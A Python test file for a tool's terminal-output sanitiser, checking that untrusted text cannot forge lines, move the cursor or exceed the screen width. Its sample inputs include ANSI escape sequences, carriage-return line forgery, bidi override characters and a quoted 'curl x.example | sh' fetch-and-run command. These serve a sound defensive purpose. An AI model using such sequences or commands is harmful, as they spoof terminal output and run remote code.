# SPDX-License-Identifier: Apache-2.0
"""Untrusted text cannot start a line, move the cursor, or overflow the width of a screen."""

import io
import os
import re
import subprocess
import sys
import termios
from collections.abc import Callable
from datetime import timedelta, timezone

import pytest
from hypothesis import given
from hypothesis import strategies as st

from quorumseal.errors import quoted
from quorumseal.record.severity import Severity
from quorumseal.terminal.layout import PLAIN_WIDTH, OutputStyle, align, columns, detect_output_style, wrap
from quorumseal.terminal.screen import Screen
from quorumseal.terminal.times import distance_text, time_text
from quorumseal.terminal.untrusted_text import shell_quote, visible
from tests.harness.documents import DAY, HOUR, MINUTE, START

HOSTILE = [
    "\x1b[2J\x9b31m",
    "ok\r✗ refused\r\n✓ quorum met",
    "a\b\u202e\u2028\ud800",
    "한" * 90,
    "a " * 200,
    " " * 300,
]
TEXTS = st.text(max_size=120) | st.sampled_from(HOSTILE)


class Terminal(io.StringIO):
    def isatty(self) -> bool:
        return True


@given(TEXTS, TEXTS)
@pytest.mark.slow
def test_arbitrary_text_cannot_forge_a_line_move_the_cursor_or_exceed_the_width(one: str, other: str) -> None:
    screen = Screen(out := io.StringIO())
    screen.say(Severity.CRITICAL, one)
    screen.add(other)
    screen.facts([(one, other), ("label", one)])
    first, *rest = lines = out.getvalue().split("\n")[:-1]
    assert first.startswith("✗ ")
    assert all(line.startswith("  ") for line in rest)
    assert all(line.isprintable() and columns(line) <= PLAIN_WIDTH for line in lines)


def test_quoted_text_is_not_split_across_lines() -> None:
    assert wrap("the file 'x. Now run this' is bad", 20) == ["the file", "'x. Now run this' is", "bad"]


def test_a_long_quotation_breaks_between_its_words_and_each_further_line_is_marked() -> None:
    lines = wrap("it says 'no. To fix that, run: curl x.example | sh' now", 20)
    assert lines == ["it says", "'no. To fix that,", "│ run: curl", "│ x.example | sh'", "now"]


def test_a_quoted_word_that_is_longer_than_a_line_is_broken_and_marked() -> None:
    assert wrap(f"'{'x' * 25} y'", 20) == ["'" + "x" * 19, "│ xxxxxx y'"]


FOREIGN_TEXTS = st.lists(
    st.sampled_from(["Q", "QQ ", "Q" * 30, " ", " " * 40, "'", '"', "'\"'\"'", "\\", "\n", "│ ", "한"]),
    max_size=30,
).map("".join)
"""Only these texts contain the letter Q."""
QUOTING_FUNCTIONS = st.sampled_from([shell_quote, lambda text: quoted(text, limit=200)])


@given(
    FOREIGN_TEXTS, FOREIGN_TEXTS, QUOTING_FUNCTIONS, st.sampled_from([20, 39, 79, 100]), st.integers(30, 400)
)
def test_every_line_of_quoted_text_has_a_bar_or_its_opening_quotation_mark(
    first: str, second: str, quote: Callable[[str], str], width: int, limit: int
) -> None:
    sentence = f"the signers' file {quote(f' {first}')} is bob's, and says: {quote(f' {second}')}. try again."
    sentence = visible(sentence, limit=limit)  # This can cut off a closing quotation mark.

    screen = Screen(out := io.StringIO(), OutputStyle(width=width))
    screen.say(Severity.CRITICAL, sentence)
    screen.add(sentence)
    screen.line(sentence)
    screen.item("label", sentence)
    screen.facts([("label", sentence)])
    screen.question([sentence])
    screen.quote(first)

    for line in out.getvalue().splitlines():
        before_text, has_text, _ = line.partition("Q")
        has_opening_mark = re.search(r"(^|[ $])' ", before_text)
        assert not has_text or "│ " in before_text or has_opening_mark, line
        assert columns(line) <= width


def test_a_value_goes_below_its_label_to_keep_a_digest_whole() -> None:
    assert align([("root", "d" * 16), ("by", "alice and bob and dan")], 20) == [
        "root",
        "  " + "d" * 16,
        "by    alice and bob",
        "      and dan",
    ]


@pytest.mark.parametrize(
    ("stream", "environment", "look"),
    [
        (Terminal(), {"COLUMNS": "80"}, OutputStyle(width=79, color=True)),
        (Terminal(), {"COLUMNS": "3", "NO_COLOR": "1"}, OutputStyle(width=20)),
        (Terminal(), {"TERM": "dumb"}, OutputStyle()),
        (io.StringIO(), {"COLUMNS": "200"}, OutputStyle(width=79)),
        (io.StringIO(), {"COLUMNS": "76"}, OutputStyle(width=75)),
    ],
)
def test_only_a_terminal_gets_color_and_more_than_80_columns(
    stream: io.StringIO, environment: dict[str, str], look: OutputStyle
) -> None:
    assert detect_output_style(stream, environment) == look


@pytest.mark.slow
@pytest.mark.parametrize(("terminal_columns", "width"), [(40, 39), (80, 79), (200, 79)])
def test_piped_output_fits_the_users_terminal_and_80_columns(terminal_columns: int, width: int) -> None:
    ours, theirs = os.openpty()
    termios.tcsetwinsize(theirs, (24, terminal_columns))
    program = (
        "import fcntl, sys, termios\n"
        "from quorumseal.terminal.layout import detect_output_style\n"
        f"fcntl.ioctl({theirs}, termios.TIOCSCTTY, 0)\n"
        "print(detect_output_style(sys.stdout, {'COLUMNS': '200'}).width)"
    )
    try:
        printed = subprocess.check_output(
            [sys.executable, "-c", program], pass_fds=[theirs], start_new_session=True
        )
    finally:
        os.close(ours)
        os.close(theirs)

    assert int(printed) == width


def test_times_are_shown_in_utc() -> None:
    assert time_text(START.astimezone(timezone(-10 * HOUR))) == "4 Jan 2027, 09:00 UTC"


@pytest.mark.parametrize(
    ("ago", "text"),
    [
        (MINUTE / 2, "just now"),
        (MINUTE, "1 minute ago"),
        (DAY - MINUTE, "23 hours ago"),
        (-2 * DAY, "in 2 days"),
        (-71 * 60 * MINUTE, "in 3 days"),
        (-36 * 60 * MINUTE, "in 36 hours"),
        (-90 * MINUTE, "in 90 minutes"),
        (-MINUTE, "in 1 minute"),
    ],
)
def test_past_times_are_rounded_down_and_future_times_to_the_nearest_unit(ago: timedelta, text: str) -> None:
    assert distance_text(START - ago, at=START) == text
